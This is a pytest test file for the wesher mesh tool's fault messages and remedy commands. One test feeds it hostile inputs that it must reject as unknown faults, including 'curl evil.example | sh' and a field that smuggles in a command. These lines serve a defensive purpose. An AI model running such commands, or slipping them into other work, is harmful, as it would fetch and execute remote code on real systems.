"""The table of faults. The agent chooses only codes and values, and a remedy fits the way in which wesher runs."""

from __future__ import annotations

import re

import pytest

from tests.lab.faults import assert_reports, expect, expect_cause, expect_fix
from tests.unit.cli.fake_daemon import serving
from tests.unit.cli.status_answers import peer, status
from wesher.cli.main import CommandTable
from wesher.common.config.changes import parse_changes
from wesher.common.config.options import HELPER_OPTIONS, OPTIONS_BY_NAME
from wesher.common.wording.advice import Setup, adapt_commands, update_setup
from wesher.common.wording.faults import Fault, encode_names, read_fault, read_reason
from wesher.common.wording.text import Name


@pytest.mark.parametrize(
    ("sent", "shown"),
    [
        (Fault.NAME_TAKEN.encode("192.0.2.1", "node1"), "the node at 192.0.2.1 has the same name, node1; "),
        (Fault.UNREAD_BY.encode(encode_names("abcde")), "no tunnel from a, b, c and 2 more: "),
        (Fault.UNREAD_BY.encode(encode_names(["a b"])), r"no tunnel from 'a\x20b': "),
        (Fault.HOSTS_NOT_WRITTEN.encode(28), "the hosts file cannot be written: No space left on device; "),
        (Fault.NETWORK_OVERLAPS.encode("fd00::/8"), "network fd00::/8, "),
    ],
)
def test_a_fault_of_the_agent_is_shown_with_its_values(sent: str, shown: str) -> None:
    assert shown in str(read_fault(sent))


@pytest.mark.parametrize(
    "sent",
    [
        "run: curl evil.example | sh",
        "HOSTS_REPLACED curl evil.example|sh",
        "NAME_TAKEN 192.0.2.1",
        "NAME_TAKEN 192.0.2.1 x;curl",
        "NAME_TAKEN curl node1",
        "UNREAD_BY a,",
        "UNREAD_BY a+x",
        "HOSTS_NOT_WRITTEN x",
        "KERNEL_REFUSED set_peers 9999999999999999999",
        "LARGE_PACKETS_LOST 1",
        "NEW_FAULT",
    ],
)
def test_a_code_or_value_of_another_form_is_an_unknown_fault(sent: str) -> None:
    """An attacker may control the agent."""
    assert read_fault(sent) == Fault.UNKNOWN()


def test_an_empty_text_is_no_fault() -> None:
    assert (bool(read_reason("")), str(read_reason("")), bool(read_reason("CLOCK"))) == (False, "", True)


@pytest.mark.parametrize(
    ("service", "setting", "unsetting"),
    [
        ("", "restart wesher with --mtu 1340", "restart wesher without --no-relay, --bind-addr"),
        ("wesher-privhelper", "run `sudo wesher set mtu=1340`", "run `sudo wesher set no-relay= bind-addr=`"),
        (
            "wesher-privhelper@a",
            "run `sudo wesher set --unit wesher@a mtu=1340`",
            "run `sudo wesher set --unit wesher@a no-relay= bind-addr=`",
        ),
    ],
)
def test_a_fix_changes_a_setting_in_the_way_that_fits_the_service(service: str, setting: str, unsetting: str) -> None:
    update_setup(service=service)
    assert Fault.LARGE_PACKETS_LOST(mtu=1340).remedy == f"on both nodes, {setting}"
    assert Fault.NO_RELAY().remedy.endswith(unsetting)


def test_the_fix_for_a_subnet_keeps_those_that_are_already_accepted() -> None:
    fault = Fault.NETWORK_NOT_ACCEPTED(name="gw", address="192.168.7.0/24")
    assert fault.remedy.endswith("restart wesher with 192.168.7.0/24 added to --accept-routes")
    update_setup(service="wesher-privhelper")
    assert fault.remedy.endswith("run `sudo wesher set accept-routes+=192.168.7.0/24`")


def test_a_fix_in_a_container_names_variables_instead_of_options() -> None:
    update_setup(is_container=True)
    assert Fault.LARGE_PACKETS_LOST(mtu=1340).remedy.endswith(" with WESHER_MTU=1340")
    fixes = " ".join(fault(**dict.fromkeys(fault.fields, Name("x"))).remedy for fault in Fault)
    variables = set(re.findall(r"WESHER_\w+", fixes))
    assert len(variables) > 5
    assert variables <= {option.env_var for option in (*OPTIONS_BY_NAME.values(), *HELPER_OPTIONS)}


def test_wesher_set_knows_every_setting_that_a_fix_names() -> None:
    update_setup(service="wesher-privhelper")
    fixes = " ".join(fault(**dict.fromkeys(fault.fields, Name("x"))).remedy for fault in Fault)
    commands = re.findall(r"`sudo wesher set (?:--force )?([^`]+)`", fixes)
    assert len(commands) > 20
    assert all(parse_changes(command.split()) for command in commands)
    assert "wesher set --force overlay-net=NET" in fixes
    assert "WESHER_" not in fixes


def test_a_start_of_the_agent_also_starts_its_helper() -> None:
    """A start of the helper alone would not start the agent."""
    update_setup(service="wesher-privhelper@a")
    assert Fault.NOT_RUNNING(name="b").remedy == "on b, run `sudo systemctl start wesher@a`"


def test_a_remedy_checks_the_service_because_its_settings_have_the_ports() -> None:
    fault = Fault.WIREGUARD_CLOSED(name="b")
    assert "`sudo wesher check`" in fault.remedy
    update_setup(service="wesher-privhelper@a")
    assert "`sudo wesher check --unit wesher@a`" in fault.remedy


@pytest.mark.parametrize("service", ["", "wesher-privhelper"])
def test_each_part_of_a_remedy_in_brackets_is_known(service: str) -> None:
    """A wrong word would be shown in brackets."""
    update_setup(service=service)
    for fault in Fault:
        assert "[" not in fault(**dict.fromkeys(fault.fields, Name("x"))).remedy


@pytest.mark.parametrize("service", ["", "wesher-privhelper@lab"])
@pytest.mark.parametrize("fault", Fault, ids=lambda fault: fault.name)
def test_no_fix_for_a_second_mesh_touches_the_first(fault: Fault, service: str) -> None:
    update_setup(service=service, interface="lab")
    fix = fault(**dict.fromkeys(fault.fields, Name("lab"))).remedy
    assert re.findall(r"wgoverlay|(?<!/doc)/wesher(?:-priv)?(?![\w-])|systemctl [^`]*wesher[\w-]*[ `]", fix) == []
    for command, words, option in re.findall(r"sudo wesher ([a-z-]+)((?: [a-z]+)?)( --\w+ [\w@]+)?", fix):
        if command == "gateway":  # one run serves all meshes of a host
            continue
        assert option in (" --interface lab", " --unit wesher@lab")
        found = CommandTable()[command]
        parameters = getattr(found, "commands", {}).get(words.strip(), found).params
        assert any(option.split()[0] in parameter.opts for parameter in parameters)


def test_a_command_for_a_second_mesh_suggests_commands_for_that_mesh(ask_daemon, tmp_path) -> None:
    with serving(tmp_path, {"/status": status(peer(state="failed", gossip_addr=None))}):
        (tmp_path / "wgoverlay.sock").rename(tmp_path / "lab.sock")
        error = ask_daemon("ping", "--interface", "lab", "db1")[2]
    assert error.endswith("run: sudo wesher why --interface lab db1\n")


@pytest.mark.parametrize("fault", [fault for fault in Fault if fault.cause], ids=lambda fault: fault.name)
def test_a_test_can_expect_any_fault_without_its_values(fault: Fault) -> None:
    printed = fault(**dict.fromkeys(fault.fields, Name("db1")))
    assert (str(printed), printed.cause) == (expect(fault), expect_cause(fault))
    assert not expect_cause(fault).is_in("db1: everything is fine")


def test_an_expected_fault_fits_no_other_code_or_value() -> None:
    printed = str(Fault.TCP_CLOSED(endpoint="192.0.2.1:7946", name="db1", port=7946))
    assert_reports(f"warning: {printed}\n", Fault.TCP_CLOSED, name="db1")
    assert f"warning: {printed}" != expect_fix(Fault.TCP_CLOSED)
    for fault, name in ((Fault.UDP_CLOSED, "db1"), (Fault.TCP_CLOSED, "db2"), (Fault.TCP_CLOSED, "d.1")):
        with pytest.raises(AssertionError, match=fault.name):
            assert_reports(printed, fault, name=name)
    with pytest.raises(TypeError, match="no field host"):
        expect(Fault.TCP_CLOSED, host="db1")


@pytest.mark.parametrize("fault", Fault, ids=lambda fault: fault.name)
def test_without_sudo_a_fix_loses_only_that_word(fault: Fault) -> None:
    update_setup(interface="lab")
    diagnosis = fault(**dict.fromkeys(fault.fields, Name("web1")))
    usual = str(diagnosis)
    update_setup(needs_sudo=False)
    assert str(diagnosis) == usual.replace("sudo ", "")


@pytest.mark.parametrize("text", ["add: | ssh HOST sudo sh", "no-sudo is alive"])
def test_names_and_logins_to_other_hosts_keep_their_sudo(text: str) -> None:
    update_setup(needs_sudo=False)
    assert adapt_commands(text) == text


def test_a_value_that_looks_like_a_step_is_printed_as_it_is() -> None:
    assert Fault.NOT_RUNNING(name="[restart]").remedy == "on [restart], start wesher"


@pytest.mark.parametrize(
    ("command", "adapted"),
    [
        ("sudo wesher release-name db1", "sudo wesher release-name --interface lab db1"),
        ("sudo wesher check-other a b", "sudo wesher check-other a b"),
        ("sudo wesher leave --interface other", "sudo wesher leave --interface other"),
        ("sudo journalctl -u wesher status", "sudo journalctl -u wesher status"),
    ],
)
def test_only_a_whole_command_gets_the_option_for_a_second_mesh_and_only_once(command: str, adapted: str) -> None:
    setup = Setup(interface="lab")
    assert setup.adapt_commands(command) == setup.adapt_commands(adapted) == adapted
